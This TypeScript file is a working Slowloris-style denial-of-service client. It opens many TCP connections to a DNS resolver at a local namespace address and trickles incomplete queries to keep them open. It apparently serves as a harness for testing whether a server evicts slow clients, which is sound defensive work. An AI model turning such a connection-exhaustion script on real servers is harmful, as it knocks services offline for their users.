// Slowloris client: opens argv[2] TCP connections to its namespace's resolver and trickles incomplete queries
// over them. Prints "opened" once all have connected.
import { connect, type Socket } from "node:net";

const count = Number(process.argv[2]);
const concurrency = 100;
const open = new Set<Socket>();
let started = 0;
let connected = 0;

function openNext(): void {
  if (started === count) return;
  started++;
  const socket = connect({ host: "127.0.0.11", port: 61_053 });
  socket.on("connect", () => {
    open.add(socket);
    socket.write(Buffer.of(0, 40, 1)); // length 40, then one byte
    if (++connected === count) process.stdout.write("opened\n");
    openNext();
  });
  socket.on("error", () => {}); // evicted by the server
  socket.on("close", () => open.delete(socket));
  socket.resume();
}

for (let i = 0; i < concurrency; i++) openNext();
setInterval(() => {
  const [oldest] = open;
  if (oldest === undefined) return;
  open.delete(oldest);
  if (oldest.destroyed) return;
  open.add(oldest);
  oldest.write(Buffer.of(1));
}, 1);
